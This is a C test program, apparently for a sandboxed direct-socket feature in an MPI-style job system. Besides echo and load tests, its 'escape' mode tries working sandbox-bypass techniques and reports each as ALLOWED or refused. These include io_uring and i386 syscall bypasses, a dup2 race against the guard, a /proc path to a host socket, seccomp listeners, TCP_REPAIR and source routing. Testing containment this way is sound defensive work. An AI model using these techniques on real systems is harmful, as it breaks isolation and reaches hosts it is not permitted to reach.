/* A static program with its own TCP connections. Rank 1 echoes, and rank 0 runs one of these:
 *   socket-ranks greet            echoes a payload over ten connections, one after the other
 *   socket-ranks hold             waits in `sleep 1h 1` between two echoes on one connection
 *   socket-ranks flood            fills many connections with data that is never read
 *   socket-ranks escape VICTIM    tries to turn direct sockets against the host and its network,
 *                                 and prints its host and the outcome of each attack */

#include <arpa/inet.h>
#include <err.h>
#include <errno.h>
#include <linux/filter.h>
#include <linux/io_uring.h>
#include <linux/seccomp.h>
#include <net/if.h>
#include <net/if_arp.h>
#include <netinet/ip.h>
#include <netinet/tcp.h>
#include <pthread.h>
#include <stdbool.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <sys/ioctl.h>
#include <sys/mman.h>
#include <sys/syscall.h>
#include <sys/un.h>
#include <sys/wait.h>
#include <unistd.h>

#define ADDRESS(ip, port) (&(struct sockaddr_in){ AF_INET, htons (port), { inet_addr (ip) } })
#define ADDRESS_SIZE sizeof (struct sockaddr_in)
#define ECHO_PORT 5000
#define VICTIM_PORT 9000
#define HOST_SOCKET "/var/tmp/victim"

/* The first byte of a connection. */
#define ECHO "e"
#define IGNORE "i"
#define RESET "r"
#define QUIT "q"

typedef struct sockaddr_in6 Target;

static Target victim, nowhere = { AF_UNSPEC };

static int
serve (void)
{
  int listener = socket (AF_INET, SOCK_STREAM, 0);

  if (bind (listener, ADDRESS ("0.0.0.0", ECHO_PORT), ADDRESS_SIZE) < 0 || listen (listener, 8) < 0)
    err (1, "cannot listen");
  for (char request = 0, data[64]; request != *QUIT;)
    {
      int fd = accept (listener, NULL, NULL);

      if (read (fd, &request, 1) != 1)
        err (1, "cannot read a request");
      for (ssize_t size; request == *ECHO && (size = read (fd, data, sizeof data)) > 0;)
        send (fd, data, size, 0);
      if (request == *RESET)
        setsockopt (fd, SOL_SOCKET, SO_LINGER, &(struct linger){ 1, 0 }, sizeof (struct linger));
      if (request != *IGNORE)
        close (fd);
    }
  return 0;
}

static int
dial (const char *request)
{
  for (;; usleep (50000))
    {
      int fd = socket (AF_INET, SOCK_STREAM, 0);

      if (connect (fd, ADDRESS ("10.77.0.3", ECHO_PORT), ADDRESS_SIZE) == 0
          && write (fd, request, 1) == 1)
        return fd;
      if (errno != ECONNREFUSED)
        err (1, "cannot connect");
      close (fd);
    }
}

static int
echo (int fd)
{
  char sent[] = "payload of a rank", received[sizeof sent] = "";

  send (fd, sent, sizeof sent, 0);
  if (recv (fd, received, sizeof sent, MSG_WAITALL) < 0 || memcmp (sent, received, sizeof sent))
    err (1, "no echo");
  return fd;
}

static void
flood (void)
{
  static char data[1 << 16];

  for (int i = 0; i < 800; i++)
    for (int fd = dial (IGNORE); send (fd, data, sizeof data, MSG_DONTWAIT) > 0;)
      ;
  pause ();
}

/* A direct socket has the family IPv6 if this host's daemon has accepted it. */
static Target
make_target (const char *ip, int port)
{
  Target target
      = { AF_INET6, htons (port), .sin6_addr.s6_addr32 = { 0, 0, htonl (0xffff), inet_addr (ip) } };
  int family;

  getsockopt (dial (IGNORE), SOL_SOCKET, SO_DOMAIN, &family, &(socklen_t){ sizeof family });
  if (family == AF_INET)
    memcpy (&target, ADDRESS (ip, port), ADDRESS_SIZE);
  return target;
}

/* Returns a direct socket that has lost its connection, which no guard can prevent. */
static int
dial_reset (void)
{
  int fd = dial (RESET);

  recv (fd, &(char){ 0 }, 1, 0);
  return fd;
}

/* Tries both ways to make a socket reusable. */
static int
dial_unconnected (void)
{
  int fd = dial_reset ();

  sendto (fd, "", 0, MSG_FASTOPEN, &victim, sizeof (Target));
  connect (fd, &nowhere, sizeof (Target));
  return fd;
}

static void
report (const char *attack, bool has_worked)
{
  dprintf (STDOUT_FILENO, "%s: %s\n", attack, has_worked ? "ALLOWED" : "refused");
}

static bool
try_connect (int fd, Target *address)
{
  return connect (fd, address, sizeof (Target)) == 0;
}

static bool
try_io_uring (int fd, Target *address)
{
  struct io_uring_params layout = { 0 };
  int ring = syscall (SYS_io_uring_setup, 1, &layout), access = PROT_READ | PROT_WRITE;
  char *queues = mmap (NULL, 4096, access, MAP_SHARED, ring, IORING_OFF_SQ_RING);
  struct io_uring_sqe *entry = mmap (NULL, 4096, access, MAP_SHARED, ring, IORING_OFF_SQES);

  if (ring < 0)
    return false;
  *entry = (struct io_uring_sqe){ IORING_OP_CONNECT, .fd = fd, .addr = (uintptr_t)address,
                                  .off = sizeof (Target) };
  *(int *)(queues + layout.sq_off.tail) = 1;
  return syscall (SYS_io_uring_enter, ring, 1, 1, IORING_ENTER_GETEVENTS, NULL, 0) == 1
         && ((struct io_uring_cqe *)(queues + layout.cq_off.cqes))->res == 0;
}

static bool
try_i386 (int fd, Target *address)
{
  int result = -1;
#ifdef __x86_64__
  void *low = mmap (NULL, 4096, PROT_WRITE, MAP_PRIVATE | MAP_ANONYMOUS | MAP_32BIT, -1, 0);
  const int i386_connect = 362;

  memcpy (low, address, sizeof (Target));
  __asm__ volatile("int $0x80"
                   : "=a"(result)
                   : "a"(i386_connect), "b"(fd), "c"(low), "d"(sizeof (Target))
                   : "memory", "r8", "r9", "r10", "r11");
#endif
  return result == 0;
}

/* Disconnects @fd and connects it to @address. This runs in a child, which a filter may kill. */
static bool
redirect (int fd, bool (*try) (int, Target *), Target *address)
{
  int status;

  if (fork () == 0)
    _exit (!try (fd, &nowhere) || !try (fd, address));
  return wait (&status) > 0 && status == 0;
}

static int
pass_over_unix_socket (int fd)
{
  struct cmsghdr control[2] = { { CMSG_LEN (sizeof fd), SOL_SOCKET, SCM_RIGHTS } };
  struct msghdr message = { .msg_control = control, .msg_controllen = CMSG_SPACE (sizeof fd) };
  int ends[2];

  memcpy (CMSG_DATA (control), &fd, sizeof fd);
  if (socketpair (AF_UNIX, SOCK_DGRAM, 0, ends) < 0 || sendmsg (ends[0], &message, 0) < 0
      || close (fd) < 0 || recvmsg (ends[1], &message, 0) < 0)
    err (1, "cannot pass a socket");
  memcpy (&fd, CMSG_DATA (control), sizeof fd);
  return fd;
}

static void
attack_addresses (void)
{
  Target any = make_target ("0.0.0.0", 8080), loopback = make_target ("127.0.0.1", VICTIM_PORT);
  struct mmsghdr data
      = { { &victim, sizeof (Target), &(struct iovec){ (char[]){ "leak" }, 4 }, 1 } };
  int fd = dial_reset ();

  /* The first call may only clear the state that a non-blocking connect() has left. */
  report ("connect after reset", try_connect (fd, &victim) || try_connect (fd, &victim));
  report ("bind after reset", bind (dial_reset (), &any, sizeof (Target)) == 0);
  report ("listen", listen (dial_unconnected (), 1) == 0);
  report ("loopback", redirect (dial (IGNORE), try_connect, &loopback));
  report ("LAN", redirect (dial (IGNORE), try_connect, &victim));
  report ("SCM_RIGHTS", redirect (pass_over_unix_socket (dial (IGNORE)), try_connect, &victim));
  report ("io_uring", redirect (dial (IGNORE), try_io_uring, &victim));
  report ("i386", redirect (dial (IGNORE), try_i386, &victim));
  report ("sendto",
          sendto (dial_unconnected (), "leak", 4, MSG_FASTOPEN, &victim, sizeof (Target)) > 0);
  report ("sendmsg", sendmsg (dial_unconnected (), &data.msg_hdr, MSG_FASTOPEN) > 0);
  report ("sendmmsg", sendmmsg (dial_unconnected (), &data, 1, MSG_FASTOPEN) > 0);
}

static bool
try_option (int level, int name, const void *value, socklen_t size)
{
  int fd = dial (IGNORE);
  bool is_set = setsockopt (fd, level, name, value, size) == 0;

  /* This drops the cached route, so that the tap sees any effect. */
  setsockopt (fd, SOL_IP, IP_TOS, &(int){ IPTOS_LOWDELAY }, sizeof (int));
  send (fd, "leak", 4, 0);
  return is_set;
}

/* The host's interface is eth0. */
static void
attack_interfaces (in_addr_t victim_ip)
{
  struct ifreq list[8] = { 0 }, interface = { .ifr_name = "eth0" };
  struct arpreq neighbor = { .arp_pa = { AF_INET }, .arp_dev = "eth0" };
  Target peer = { 0 };
  struct group_req group = { 0 };
  unsigned char route[8] = { IPOPT_NOP, IPOPT_LSRR, 7, IPOPT_MINOFF };
  int fd = dial (IGNORE), on = 1;

  ioctl (fd, SIOCGIFCONF, &(struct ifconf){ sizeof list, { .ifcu_req = list } });
  report ("SIOCGIFCONF", memmem (list, sizeof list, "eth0", 5));
  report ("SIOCGIFHWADDR",
          syscall (SYS_ioctl, fd, (long)(1LL << 32 | SIOCGIFHWADDR), &interface) == 0);
  getsockopt (fd, SOL_SOCKET, SO_PEERNAME, &peer,
              &(socklen_t){ victim.sin6_family == AF_INET ? ADDRESS_SIZE : sizeof peer });
  const void *peer_ip = memmem (&peer, sizeof peer, &victim_ip, 3);
  report ("SO_PEERNAME", peer_ip);
  memcpy (neighbor.arp_pa.sa_data + 2, peer_ip ? peer_ip : &victim_ip, 4);
  report ("SIOCGARP", ioctl (fd, SIOCGARP, &neighbor) == 0);
  group.gr_interface = ioctl (fd, SIOCGIFINDEX, &interface) == 0 ? interface.ifr_ifindex : 1;
  memcpy (&group.gr_group, ADDRESS ("239.1.2.3", 0), ADDRESS_SIZE);
  report ("MCAST_JOIN_GROUP", try_option (SOL_IP, MCAST_JOIN_GROUP, &group, sizeof group));
  report ("SO_BINDTODEVICE", try_option (SOL_SOCKET, SO_BINDTODEVICE, "eth0", 5));
  report ("SO_DETACH_FILTER", try_option (SOL_SOCKET, SO_DETACH_FILTER, &on, sizeof on));
  report ("TCP_REPAIR", try_option (SOL_TCP, TCP_REPAIR, &on, sizeof on));
  memcpy (route + 4, &victim_ip, 4);
  report ("source route", try_option (SOL_IP, IP_OPTIONS, route, sizeof route));
}

static void *
swap_descriptors (void *data)
{
  for (int *fds = data, i = 0;; i = !i, usleep (1))
    dup2 (fds[i], fds[2]);
  return NULL;
}

/* Puts a direct socket in place of a harmless one after the guard has checked that. */
static bool
try_race (void)
{
  int fds[] = { dial (IGNORE), socket (AF_INET, SOCK_DGRAM, 0), dup (STDERR_FILENO) };
  struct tcp_info info = { TCP_ESTABLISHED };
  pthread_t thread;

  pthread_create (&thread, NULL, swap_descriptors, fds);
  for (int i = 0; i < 10000 && info.tcpi_state == TCP_ESTABLISHED; i++)
    if (try_connect (fds[2], &nowhere))
      getsockopt (fds[0], SOL_TCP, TCP_INFO, &info, &(socklen_t){ sizeof info });
  pthread_cancel (thread);
  pthread_join (thread, NULL);
  return info.tcpi_state != TCP_ESTABLISHED;
}

static void
attack_guard (void)
{
  struct sock_fprog allow = { 1, &(struct sock_filter)BPF_STMT (BPF_RET, SECCOMP_RET_ALLOW) };
  struct sockaddr_un path = { AF_UNIX, HOST_SOCKET };
  struct sockaddr_un link = { AF_UNIX, "/proc/self/root/../.." HOST_SOCKET };

  report ("dup2 race", try_race ());
  report ("Unix path", connect (socket (AF_UNIX, SOCK_STREAM, 0), &path, sizeof path) == 0);
  report ("Unix path in /proc",
          connect (socket (AF_UNIX, SOCK_STREAM, 0), &link, sizeof link) == 0);
  report ("seccomp listener",
          syscall (SYS_seccomp, SECCOMP_SET_MODE_FILTER, SECCOMP_FILTER_FLAG_NEW_LISTENER, &allow)
              >= 0);
}

int
main (int argc, char **argv)
{
  if (atoi (getenv ("OMPI_COMM_WORLD_RANK")) == 1)
    return serve ();
  if (strcmp (argv[1], "greet") == 0)
    for (int i = 0; i < 10; i++)
      close (echo (dial (ECHO)));
  else if (strcmp (argv[1], "hold") == 0)
    {
      int fd = echo (dial (ECHO));

      if (system ("exec sleep 1h 1") >= 0)
        close (echo (fd));
    }
  else if (strcmp (argv[1], "flood") == 0)
    flood ();
  else
    {
      dprintf (STDOUT_FILENO, "%s\n", getenv ("INFINITY_HOST"));
      signal (SIGPIPE, SIG_IGN);
      victim = make_target (argv[2], VICTIM_PORT);
      attack_addresses ();
      attack_interfaces (inet_addr (argv[2]));
      attack_guard ();
    }
  return recv (dial (QUIT), &(char){ 0 }, 1, 0);
}
